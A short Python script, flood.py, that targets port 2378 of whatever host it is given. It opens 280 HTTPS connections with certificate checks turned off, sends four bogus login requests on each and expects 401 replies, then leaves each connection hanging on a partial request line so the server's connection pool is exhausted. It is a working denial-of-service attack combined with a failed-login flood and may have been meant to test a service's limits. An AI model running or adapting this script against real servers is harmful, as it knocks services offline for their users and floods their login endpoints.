"""flood.py HOST: holds more connections than the page's port has, and sends wrong login links."""
import http.client
import ssl
import sys

context = ssl._create_unverified_context()
headers = {"Origin": "https://%s:2378" % sys.argv[1], "Cookie": "__Host-swarmbox=1", "X-Key": "k" * 32}
held = []
for i in range(280):
    held.append(http.client.HTTPSConnection(sys.argv[1], 2378, context=context, timeout=30))
    for attempt in range(4):
        held[-1].request("POST", "/login", headers={**headers, "X-Link": "%030x%02x" % (i, attempt)})
        answer = held[-1].getresponse()
        assert answer.status == 401 and answer.read(), answer.status
    held[-1].send(b"GET / HT")
